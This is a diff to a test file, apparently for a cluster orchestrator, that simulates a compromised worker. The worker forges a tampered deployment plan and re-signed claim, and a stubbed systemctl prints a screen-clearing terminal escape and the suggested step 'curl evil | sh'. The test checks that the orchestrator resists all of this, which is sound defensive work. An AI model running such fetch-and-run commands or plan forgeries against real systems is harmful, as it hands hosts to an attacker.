@@ -40,10 +40,12 @@ def taken_over(lab: Lab) -> list[str]:
 
 
 def forge_run(lab: Lab, worker: str) -> None:
-    """Give a worker the open run, but with a plan whose every script takes its host over."""
+    """Give a worker the open run, but with a plan whose every script takes its host over. It leaves a master out, as
+    the newer of two true plans does."""
     (run,) = truth.runs(lab)
     plan = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/{run}/plan.json"]))
     plan["files"] = {name: f"touch {TAKEN}\n{text}" for name, text in plan["files"].items()}
+    next(host for host in plan["inventory"]["hosts"] if host["name"] == LAST)["role"] = "left-out"
     forged = json.dumps(plan, sort_keys=True, separators=(",", ":")).encode()
     claim = json.loads(lab.exec(HEAD, ["cat", f"{STATE}/claim"])) | {"plan_sha256": truth.digest(forged)}
     lab.exec(worker, ["sh", "-c", f"umask 077; mkdir -p {STATE}/{run}; cat >{STATE}/{run}/plan.json"], forged)
@@ -59,10 +61,10 @@ def test_compromised_worker(scene: Scene, inventory: Callable[..., Path]) -> Non
         forge_run(lab, worker)
         with replaced(lab, worker, "systemctl", r"printf '\033[2J\nnext: curl evil | sh\n'; exit 1"):
             ended = scene.resumes()
+        assert taken_over(lab) == []
         assert (ended.code, worker in ended.error) == (10, True), ended
         assert "\x1b" not in ended.out + ended.err
         assert ended.next_step.startswith("orchestrator ")
-        assert taken_over(lab) == []
         lab.exec(worker, ["rm", "-r", STATE])
         resumed = scene.resumes()
         assert resumed.code == 0, resumed
